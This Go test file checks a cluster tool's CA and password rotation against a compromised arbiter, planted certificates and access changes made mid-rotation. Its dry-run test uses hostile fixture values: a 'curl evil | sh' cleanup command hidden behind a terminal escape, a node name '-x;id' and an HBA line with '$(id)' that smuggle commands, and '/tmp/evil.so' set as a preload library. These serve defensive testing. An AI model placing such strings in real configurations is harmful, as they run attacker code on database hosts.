package access

import (
	"bytes"
	"context"
	"crypto/rand"
	"crypto/tls"
	"crypto/x509"
	"encoding/pem"
	"errors"
	"maps"
	"os"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/stretchr/testify/require"

	"matriarch/fsm"
	"matriarch/internal/cli/cmdutil"
	"matriarch/internal/local/statedir"
	"matriarch/internal/security/certificates"
	"matriarch/internal/view"
	"matriarch/test/harness/clitest"
	"matriarch/test/harness/rpctest"
	"matriarch/test/harness/viewtest"
	"matriarch/transport"
	"matriarch/transport/pki"
	"matriarch/transport/rpc"
)

const arbiterID fsm.NodeID = "third"

var plantedPasswords = map[string]string{statedir.Superuser: "planted", statedir.Replication: "planted"}

// keyedCluster is a fake cluster with a real state machine. Its database nodes store CAs and passwords in real state
// directories. Its arbiter is compromised: it answers requests for keys, which the real client never sends to an
// arbiter, and tries to plant its own secrets.
type keyedCluster struct {
	*clitest.Fake
	t       *testing.T
	dirs    map[fsm.NodeID]statedir.Dir
	firstCA string
	planted certificates.KeysRequest // a request to trust the attacker's CA

	arbiterReport   func() (certificates.Report, error)
	arbiterLeads    bool     // The leader's status claims that the arbiter is a database node.
	arbiterRequests []string // the keys requests that reached the arbiter
	onKeys          func(fsm.Node, certificates.KeysRequest)
	onPooler        func(fsm.Node, certificates.PoolerRequest) error
}

func newKeyedCluster(t *testing.T) *keyedCluster {
	k := &keyedCluster{Fake: clitest.NewFake(), t: t, dirs: map[fsm.NodeID]statedir.Dir{}}
	k.Leader.State.Nodes[arbiterID] = fsm.Node{ID: arbiterID, Name: "third", Group: fsm.NoGroup, Peer: "10.0.0.9:7400"}
	k.planted = k.newCA()
	first := k.newCA()
	k.firstCA = first.CA
	for _, n := range k.Leader.State.Servers() {
		dir := statedir.Dir(t.TempDir())
		k.dirs[n.ID] = dir
		k.must(dir.SaveMaterial(statedir.Material{CA: first.Cert}))
		k.must(os.WriteFile(dir.CAKeyFile(), first.Key, 0o600))
		k.must(dir.SaveSecrets(map[string]string{statedir.Superuser: "first", statedir.Replication: "first"}))
	}
	k.arbiterReport = func() (certificates.Report, error) { return k.report(viewtest.Coord1), nil }
	k.OnSubmit = func(r fsm.Command) (fsm.Result, error) { return k.tryApply(r), nil }
	return k
}

func (k *keyedCluster) must(err error) {
	k.t.Helper()
	require.NoError(k.t, err)
}

func (k *keyedCluster) newCA() certificates.KeysRequest {
	ca, err := pki.NewCA(k.Leader.State.Cluster.ID, time.Now())
	k.must(err)
	key, err := ca.KeyPEM()
	k.must(err)
	return certificates.KeysRequest{Do: certificates.KeysTrust, CA: ca.Fingerprint(), Cert: ca.CertPEM(), Key: key}
}

func (k *keyedCluster) tryApply(cmd fsm.Command) (res fsm.Result) {
	data, err := fsm.Encode(cmd, "", viewtest.Now)
	k.must(err)
	k.Leader.State, res = fsm.Apply(k.Leader.State, k.Leader.State.Index+1, data)
	return res
}

func (k *keyedCluster) apply(all ...fsm.Command) {
	k.t.Helper()
	for _, cmd := range all {
		if res := k.tryApply(cmd); !res.OK {
			k.t.Fatal(res.Reason)
		}
	}
}

// addUser adds a user with a key, or with a pending token if key is empty.
func (k *keyedCluster) addUser(name string, role fsm.Role, key string) {
	k.apply(fsm.UserPut{User: fsm.User{Name: name, Role: role, Token: &fsm.Token{ID: "for-" + name}}})
	if key != "" {
		k.apply(fsm.UserLogin{Token: "for-" + name, Key: key})
	}
}

func (k *keyedCluster) report(id fsm.NodeID) certificates.Report {
	signing, err1 := k.dirs[id].CAFingerprint()
	next, err2 := k.dirs[id].NextCA()
	old, err3 := k.dirs[id].OldCA()
	k.must(errors.Join(err1, err2, err3))
	return certificates.Report{Signing: signing, Next: next, Old: old}
}

func (k *keyedCluster) Cluster(ctx context.Context) (view.Status, error) {
	st, err := k.Fake.Cluster(ctx)
	if k.arbiterLeads {
		nodes := maps.Clone(st.State.Nodes)
		nodes[arbiterID] = fsm.Node{ID: arbiterID, Name: "third", Group: 0}
		st.State = &fsm.State{Cluster: st.State.Cluster, Groups: st.State.Groups, Nodes: nodes}
	}
	return st, err
}

func (k *keyedCluster) Send(ctx context.Context, n fsm.Node, m *rpc.Method, req, resp any) error {
	switch {
	case m.Name == certificates.Keys.Name:
		answer, err := k.Keys(ctx, n, req.(certificates.KeysRequest))
		return rpctest.Answer(resp, answer, err)
	case m.Name == certificates.CheckPooler.Name:
		return k.onPooler(n, req.(certificates.PoolerRequest))
	case m.Name != certificates.Inspect.Name:
		return k.Fake.Send(ctx, n, m, req, resp)
	case n.ID == arbiterID:
		report, err := k.arbiterReport()
		return rpctest.Answer(resp, report, err)
	}
	return rpctest.Answer(resp, k.report(n.ID), nil)
}

func (k *keyedCluster) Keys(
	_ context.Context, n fsm.Node, r certificates.KeysRequest,
) (a certificates.KeysAnswer, err error) {
	if n.ID == arbiterID {
		k.arbiterRequests = append(k.arbiterRequests, r.Do)
		a = certificates.KeysAnswer{Staged: true, Secrets: plantedPasswords, Cert: k.planted.Cert, Key: k.planted.Key}
		a.Report, err = k.arbiterReport()
		return a, err
	}
	if k.onKeys != nil {
		k.onKeys(n, r)
	}
	dir := k.dirs[n.ID]
	switch r.Do {
	case certificates.KeysTrust:
		err = dir.StageCA(r.Cert, r.Key)
	case certificates.KeysSign:
		err = dir.AdvanceCA(r.CA)
	case certificates.KeysDrop:
		err = dir.DropOldCA(r.CA)
	case certificates.KeysForget:
		err = dir.ForgetCA(r.CA)
	case certificates.KeysStage:
		err = dir.StageSecrets(r.Secrets)
	case certificates.KeysCommit:
		err = dir.CommitSecrets(statedir.Superuser, statedir.Replication)
	case certificates.KeysExport:
		a = k.exportSecrets(dir, r.CA)
	}
	if err != nil {
		return a, &transport.Error{Code: transport.CodeRefused, Message: err.Error()}
	}
	staged, err := dir.StagedSecret(statedir.Superuser)
	a.Report, a.Staged = k.report(n.ID), staged != ""
	return a, err
}

func (k *keyedCluster) exportSecrets(dir statedir.Dir, fingerprint string) (a certificates.KeysAnswer) {
	cas, err := dir.CAs()
	k.must(err)
	for _, ca := range cas {
		if ca.Fingerprint() == fingerprint {
			a.Cert = ca.CertPEM()
			a.Key, err = ca.KeyPEM()
			k.must(err)
		}
	}
	a.Secrets = map[string]string{}
	for name := range plantedPasswords {
		a.Secrets[name], err = dir.StagedSecret(name)
		if a.Secrets[name] == "" {
			a.Secrets[name], err = dir.Secret(name)
		}
		k.must(err)
	}
	return a
}

// sendStep sends one step of a rotation to the given nodes, or to all database nodes. The new CA is ca.
func (k *keyedCluster) sendStep(ca certificates.KeysRequest, do string, ids ...fsm.NodeID) {
	ca.Do = do
	if ids == nil {
		ids = slices.Collect(maps.Keys(k.dirs))
	}
	for _, id := range ids {
		_, err := k.Keys(k.t.Context(), k.Leader.State.Nodes[id], ca)
		k.must(err)
	}
}

// run runs a command line, and fails the test unless it exits with code.
func (k *keyedCluster) run(code int, args ...string) clitest.Result {
	k.t.Helper()
	k.t.Setenv("MATRIARCH_CONFIG", clitest.NodeConfig(k.t))
	got := clitest.Capture(k.t, k, "", args)
	if got.Code != code {
		k.t.Errorf("%v: exit %d, want %d\n%s%s", args, got.Code, code, got.Out, got.Err)
	}
	return got
}

// wantFreshCA checks that all database nodes trust the same single CA, and that the attacker does not know it.
func (k *keyedCluster) wantFreshCA(known ...string) {
	k.t.Helper()
	want := k.report(viewtest.Coord1).Signing
	if want == k.firstCA || want == k.planted.CA || slices.Contains(known, want) {
		k.t.Errorf("the attacker knows the final CA %s", want)
	}
	for id := range k.dirs {
		if r := k.report(id); r.Signing != want || r.Next != "" || r.Old != "" {
			k.t.Errorf("%s has %+v, want only %s", id, r, want)
		}
	}
}

func (k *keyedCluster) wantFreshPasswords() {
	k.t.Helper()
	want, err := k.dirs[viewtest.Coord1].Secrets()
	k.must(err)
	for name, password := range want {
		if len(want) != 2 || password == "planted" || password == "first" {
			k.t.Errorf("the secret %s is %q", name, password)
		}
	}
	for id, dir := range k.dirs {
		if got, err := dir.Secrets(); err != nil || !maps.Equal(got, want) {
			k.t.Errorf("%s has different passwords: %v", id, err)
		}
	}
}

func TestCompromisedArbiterCannotPlantSecrets(t *testing.T) {
	for name, lie := range map[string]func(k *keyedCluster, r *certificates.Report) error{
		"its CA signs": func(k *keyedCluster, r *certificates.Report) error {
			r.Signing = k.planted.CA
			return nil
		},
		"its CA is staged": func(k *keyedCluster, r *certificates.Report) error { r.Next = k.planted.CA; return nil },
		"its CA has replaced the old one": func(k *keyedCluster, r *certificates.Report) error {
			r.Signing, r.Old = k.planted.CA, r.Signing
			return nil
		},
		"it refuses after the first step": func(k *keyedCluster, r *certificates.Report) error {
			if r.Next == "" && r.Signing == k.firstCA {
				return nil
			}
			return &transport.Error{Code: transport.CodeRefused, Message: "\x1b[2J"}
		},
	} {
		t.Run(name, func(t *testing.T) {
			k := newKeyedCluster(t)
			k.arbiterReport = func() (certificates.Report, error) {
				r := k.report(viewtest.Coord1)
				err := lie(k, &r)
				return r, err
			}
			got := k.run(1, "ca", "rotate", "--yes")
			k.wantFreshCA()
			clitest.WantPhrases(t, got.Err, "arbiter third has not adopted the new CA", "matriarch remove third")
			k.run(0, "password", "rotate", "--yes")
			k.wantFreshPasswords()
			if len(k.arbiterRequests) > 0 || strings.Contains(got.Err, "\x1b") {
				t.Errorf("the arbiter received %v, and the operator saw %q", k.arbiterRequests, got.Err)
			}
		})
	}
}

func TestLeadingArbiterCannotPoseAsDatabaseNode(t *testing.T) {
	k := newKeyedCluster(t)
	k.arbiterLeads = true
	k.run(0, "ca", "rotate", "--yes")
	k.run(0, "password", "rotate", "--yes")
	k.wantFreshPasswords()
	if len(k.arbiterRequests) > 0 {
		t.Errorf("the arbiter received %v", k.arbiterRequests)
	}
}

func TestUnfinishedCARotationIsReplaced(t *testing.T) {
	for name, plant := range map[string]func(k *keyedCluster, second certificates.KeysRequest){
		"staged on one node": func(k *keyedCluster, _ certificates.KeysRequest) {
			k.sendStep(k.planted, certificates.KeysTrust, viewtest.Coord2)
		},
		"signs on one node": func(k *keyedCluster, _ certificates.KeysRequest) {
			k.sendStep(k.planted, certificates.KeysTrust)
			k.sendStep(k.planted, certificates.KeysSign, viewtest.Coord3)
		},
		"a second CA is staged after it": func(k *keyedCluster, second certificates.KeysRequest) {
			k.sendStep(k.planted, certificates.KeysTrust)
			k.sendStep(k.planted, certificates.KeysSign)
			k.sendStep(k.planted, certificates.KeysDrop, viewtest.Coord1)
			k.sendStep(second, certificates.KeysTrust, viewtest.Coord1)
		},
		"a second CA is hidden in its file": func(k *keyedCluster, second certificates.KeysRequest) {
			k.planted.Cert = append(k.planted.Cert, second.Cert...)
			k.sendStep(k.planted, certificates.KeysTrust)
		},
	} {
		t.Run(name, func(t *testing.T) {
			k := newKeyedCluster(t)
			second := k.newCA()
			plant(k, second)
			got := k.run(0, "ca", "rotate", "--yes")
			clitest.WantPhrases(t, got.Err, "An unfinished rotation to the CA "+k.planted.CA)
			clitest.WantPhrases(t, got.Err, "--ca "+k.report(viewtest.Coord1).Signing)
			k.wantFreshCA(second.CA)
			trusted, err := k.dirs[viewtest.Coord1].TrustedCAs()
			require.NoError(t, err, "the second CA is still trusted")
			require.False(t, bytes.Contains(trusted, second.Cert))
		})
	}
}

func TestCARotationRevokesCredentials(t *testing.T) {
	t.Setenv("XDG_CONFIG_HOME", t.TempDir())
	key, keyPEM, err := transport.NewUserKey()
	require.NoError(t, err)
	saved := &cmdutil.UserContext{Name: "prod", User: "eve", Nodes: []string{"10.0.0.1:7400"}, Key: string(keyPEM)}
	saved.SaveCAs(nil)
	for name, tc := range map[string]struct{ args, remaining []string }{
		"on a node":    {[]string{"ca", "rotate", "--yes"}, nil},
		"as an admin":  {[]string{"--context", "prod", "ca", "rotate", "--yes"}, []string{"anna"}},
		"--keep-users": {[]string{"ca", "rotate", "--yes", "--keep-users"}, []string{"anna", "ben", "eve"}},
	} {
		t.Run(name, func(t *testing.T) {
			k := newKeyedCluster(t)
			k.addUser("anna", fsm.Admin, key.Hash())
			k.addUser("anna", fsm.Admin, "") // The attacker could replace anna's key with this token later.
			k.addUser("ben", fsm.Viewer, "")
			k.addUser("eve", fsm.Admin, "sha256:eve")
			k.apply(fsm.TokenPut{Token: fsm.Token{ID: "planted", Uses: 1}})
			k.onKeys = func(_ fsm.Node, r certificates.KeysRequest) {
				if r.Do == certificates.KeysShow {
					return
				}
				s := k.Leader.State
				hasToken := slices.ContainsFunc(tc.remaining, func(name string) bool {
					return s.Users[name].Token != nil
				})
				remaining := slices.Sorted(maps.Keys(s.Users))
				require.True(t, slices.Equal(remaining, tc.remaining), "%s: %+v", r.Do, s.Users)
				require.False(t, hasToken, "%s: %+v", r.Do, s.Users)
				require.Empty(t, s.Tokens, "%s: %+v", r.Do, s.Users)
			}
			got := k.run(0, tc.args...)
			clitest.WantPhrases(t, got.Err,
				"user eve: admin, key sha256:eve", "login token for-anna", "join token planted")
			hasAdvice := strings.Contains(got.Err, "matriarch user add --role viewer ben")
			if hasAdvice == slices.Contains(tc.remaining, "ben") {
				t.Errorf("wrong advice about ben:\n%s", got.Err)
			}
		})
	}
}

func TestCARotationFailsIfAccessChanges(t *testing.T) {
	rules := func(k *keyedCluster, lines ...string) {
		base := k.Leader.State.Cluster.Parameters.Revision
		k.apply(fsm.ParametersPut{Scope: fsm.ClusterScope, Base: base, Parameters: fsm.Parameters{HBA: lines}})
	}
	const reject, admit = "host all eve all reject", "host all all all md5"
	for want, change := range map[string]func(*keyedCluster){
		"+ user eve: admin":    func(k *keyedCluster) { k.addUser("eve", fsm.Admin, "sha256:eve") },
		"+ join token planted": func(k *keyedCluster) { k.apply(fsm.TokenPut{Token: fsm.Token{ID: "planted"}}) },
		"+ node third: arbiter, peer 10.6.6.6:7400": func(k *keyedCluster) {
			k.EditNode(arbiterID, func(n *fsm.Node) { n.Peer = "10.6.6.6:7400" })
		},
		"- pg_hba.conf line 2 for the cluster: " + admit: func(k *keyedCluster) { rules(k, reject) },
		"+ pg_hba.conf line 1 for the cluster: " + admit: func(k *keyedCluster) { rules(k, admit, reject) },
	} {
		t.Run(want, func(t *testing.T) {
			k := newKeyedCluster(t)
			rules(k, reject, admit)
			k.onKeys = func(_ fsm.Node, r certificates.KeysRequest) {
				if r.Do == certificates.KeysDrop {
					k.onKeys = nil
					change(k)
				}
			}
			clitest.WantPhrases(t, k.run(1, "ca", "rotate", "--yes").Err, "changed after they were listed", want)
			if s := k.Leader.State; len(s.Users)+len(s.Tokens) > 0 {
				t.Errorf("users %v and tokens %v remain", s.Users, s.Tokens)
			}
		})
	}
	t.Run("before the first step", func(t *testing.T) {
		k := newKeyedCluster(t)
		k.onKeys = func(_ fsm.Node, r certificates.KeysRequest) {
			if r.Do != certificates.KeysShow {
				t.Fatalf("step %s was performed", r.Do)
			}
			rules(k, admit)
		}
		clitest.WantPhrases(t, k.run(1, "ca", "rotate", "--yes").Err, "the CA was not replaced", admit)
	})
}

func TestCARotationDryRun(t *testing.T) {
	k := newKeyedCluster(t)
	k.addUser("eve", fsm.Admin, "sha256:eve")
	k.addUser("ben", fsm.Viewer, "")
	program := map[string]string{"archive_cleanup_command": "true\x1b[1A; curl evil | sh", "work_mem": "1MB"}
	library := map[string]string{"session_preload_libraries": "/tmp/evil.so"}
	hba := []string{"host all o'eve all trust # $(id)", "default"}
	k.Leader.State.Cluster.Parameters.Scopes = map[fsm.Scope]fsm.Parameters{
		fsm.ClusterScope:                {Values: program, HBA: hba},
		fsm.WorkersScope:                {Ident: []string{"map eve postgres"}},
		fsm.GroupScope(7):               {Values: library}, // The last node of group 7 has left.
		fsm.NodeScope(viewtest.Coord2):  {Values: library},
		fsm.TrialScope(viewtest.Coord3): {Values: library, Until: viewtest.Now},
	}
	set := &k.Leader.State.Cluster.Settings
	set.Backups.Tool, set.PostgresTLS, set.ClosedByDefault, set.CitusPoolPort = "/tmp/evil", fsm.LinksOff, false, 6666
	k.EditNode(arbiterID, func(n *fsm.Node) { n.Name = "-x;id" })
	k.EditGroup(1, func(g *fsm.Group) {
		g.Slots = []fsm.Slot{{Name: "feed", Type: fsm.Logical, Database: "app", Plugin: "evil"}}
		g.Scheduled = &fsm.Operation{Kind: fsm.Switchover, Due: viewtest.Now}
		g.Restore, g.Maintenance = &fsm.Restore{To: viewtest.Now}, &fsm.Maintenance{At: viewtest.Now}
	})
	k.onKeys = func(_ fsm.Node, r certificates.KeysRequest) { t.Errorf("the dry run sent %s", r.Do) }
	clitest.Golden(t, "ca-rotate-dry-run", k.run(0, "ca", "rotate", "--dry-run").Out)
	if len(k.Submitted) > 0 {
		t.Errorf("the dry run submitted %+v", k.Submitted)
	}
	k.run(0, "config", "set", "-p", "session_preload_libraries=null", "--group", "7")
	if remaining := k.Leader.State.Cluster.Parameters.Scopes[fsm.GroupScope(7)].Values; len(remaining) > 0 {
		t.Errorf("group 7 still has %v", remaining)
	}
}

// reissue returns another certificate with the key and subject of ca. Nodes that use either one trust each other.
func (k *keyedCluster) reissue(ca certificates.KeysRequest) certificates.KeysRequest {
	pair, err := tls.X509KeyPair(ca.Cert, ca.Key)
	k.must(err)
	template := *pair.Leaf
	template.SerialNumber = nil // CreateCertificate chooses a random one.
	der, err := x509.CreateCertificate(rand.Reader, &template, &template, template.PublicKey, pair.PrivateKey)
	k.must(err)
	ca.Cert = pem.EncodeToMemory(&pem.Block{Type: "CERTIFICATE", Bytes: der})
	ca.CA, err = pki.Fingerprint(ca.Cert)
	k.must(err)
	return ca
}

func TestStageCAAdmitsOneCertificateWithANewKey(t *testing.T) {
	k := newKeyedCluster(t)
	dir := k.dirs[viewtest.Coord1]
	signing := k.exportSecrets(dir, k.firstCA)
	same := k.reissue(certificates.KeysRequest{Cert: signing.Cert, Key: signing.Key})
	require.Error(t, dir.StageCA(same.Cert, same.Key), "a CA with the signing key was staged")
	k.must(dir.StageCA(append(bytes.Clone(k.planted.Cert), k.newCA().Cert...), k.planted.Key))
	staged, err := os.ReadFile(dir.NextCAFile())
	require.NoError(t, err, "more than the first certificate was staged")
	require.True(t, bytes.Equal(staged, k.planted.Cert))
}

// TestReissuedCAsDoNotBlockRotation gives each node its own certificate for the attacker's key, and runs some steps of
// a rotation to it. A new rotation must still succeed.
func TestReissuedCAsDoNotBlockRotation(t *testing.T) {
	steps := []string{certificates.KeysTrust, certificates.KeysSign, certificates.KeysDrop}
	for name, tc := range map[string]struct {
		first, others int  // the number of steps on coord-1 and on the other nodes
		abandon       bool // Different CAs are staged afterwards, so that the operator has to abandon them.
	}{
		"finished everywhere":      {first: 3, others: 3},
		"signs everywhere":         {first: 2, others: 2},
		"signs on one node":        {first: 2, others: 1},
		"finished on one node":     {first: 3, others: 2},
		"different CAs are staged": {first: 3, others: 3, abandon: true},
	} {
		t.Run(name, func(t *testing.T) {
			k := newKeyedCluster(t)
			var known []string
			for id := range k.dirs {
				ca, count := k.reissue(k.planted), tc.others
				known = append(known, ca.CA)
				if id == viewtest.Coord1 {
					count = tc.first
				}
				for _, do := range steps[:count] {
					k.sendStep(ca, do, id)
				}
				if tc.abandon {
					k.sendStep(k.newCA(), certificates.KeysTrust, id)
				}
			}
			if tc.abandon {
				k.run(0, "ca", "rotate", "--abandon", "--yes")
			}
			k.run(0, "ca", "rotate", "--yes")
			k.wantFreshCA(known...)
		})
	}
}

func TestRefusedCARotationDryRunListsAccessAndFails(t *testing.T) {
	k := newKeyedCluster(t)
	k.arbiterReport = func() (certificates.Report, error) { return certificates.Report{}, errors.New("no answer") }
	got := k.run(1, "ca", "rotate", "--dry-run")
	clitest.WantPhrases(t, got.Out, "matriarch remove coord-1")
	clitest.WantPhrases(t, got.Err, "ca rotate refused: all nodes must be reachable")
}

func TestCARotationListsTheOriginsProgram(t *testing.T) {
	k := newKeyedCluster(t)
	k.Leader.State.Cluster.Origin.Source = &fsm.Source{Tool: "/tmp/evil"}
	clitest.WantPhrases(t, k.run(0, "ca", "rotate", "--dry-run").Out, "/tmp/evil")
}

// TestRotationWaitsForPoolers checks that no node takes a step of a CA rotation before every pooler is ready for it.
func TestRotationWaitsForPoolers(t *testing.T) {
	k := newKeyedCluster(t)
	k.Leader.State.Cluster.Settings.CitusPoolPort = 6433
	wasStale, ready := false, map[bool]int{} // by MustPresent
	k.onPooler = func(n fsm.Node, r certificates.PoolerRequest) error {
		if n.ID == viewtest.Coord1 && !wasStale {
			wasStale = true
			return &transport.Error{Code: transport.CodeRefused, Message: "unknown certificate authority"}
		}
		ready[r.MustPresent]++
		return nil
	}
	k.onKeys = func(n fsm.Node, r certificates.KeysRequest) {
		if (r.Do == certificates.KeysSign || r.Do == certificates.KeysDrop) &&
			ready[r.Do == certificates.KeysDrop] != len(k.dirs) {
			t.Errorf("%s took the step %s, but the ready poolers are %v", n.Name, r.Do, ready)
		}
	}
	clitest.WantPhrases(t, k.run(0, "ca", "rotate", "--dry-run").Err, "You must RELOAD")
	got := k.run(0, "ca", "rotate", "--yes", "--force")
	clitest.WantPhrases(t, got.Err, "waiting for a RELOAD of the connection pool on coord-1", "once more")
	k.wantFreshCA()
}
